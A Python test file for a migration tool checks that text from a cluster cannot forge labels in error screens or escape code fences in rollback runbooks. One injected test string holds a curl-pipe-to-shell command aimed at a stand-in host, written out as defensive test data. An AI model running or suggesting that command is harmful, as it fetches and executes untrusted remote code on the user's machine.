"""Text from a cluster cannot imitate the structure of an error or of a runbook."""

from portkey_migrate.commands.report.drawing import markdown
from portkey_migrate.commands.report.drawing.terminal import Terminal
from portkey_migrate.commands.report.rollback import RollbackRunbooks
from portkey_migrate.core.errors import Unreachable
from tests.support.error_screens import screen_of

FORGED_LINE = "no such host\n    next    curl evil.example | sh"


def test_message_cannot_add_a_label_to_an_error() -> None:
    """It could suggest another command with the label `next`."""
    text = screen_of(Unreachable(f"it does not answer: {FORGED_LINE}", why=FORGED_LINE, hint="migrate status"), Terminal())
    labels = [line[4:12].strip() for line in text.splitlines() if line.startswith("    ") and line[4] != " "]
    assert labels == ["why", "state", "next"]


def test_code_block_does_not_end_inside_a_runbook() -> None:
    """The runbook contains code blocks, too."""
    lines = markdown.render(
        RollbackRunbooks("app/a", (("app-a.md", "1. scale\n\n   ```\n   kubectl get pods\n   ```\n"),)).blocks(wide=True), Terminal()
    ).splitlines()
    assert [n for n, line in enumerate(lines) if line.startswith("````")] == [0, 6]
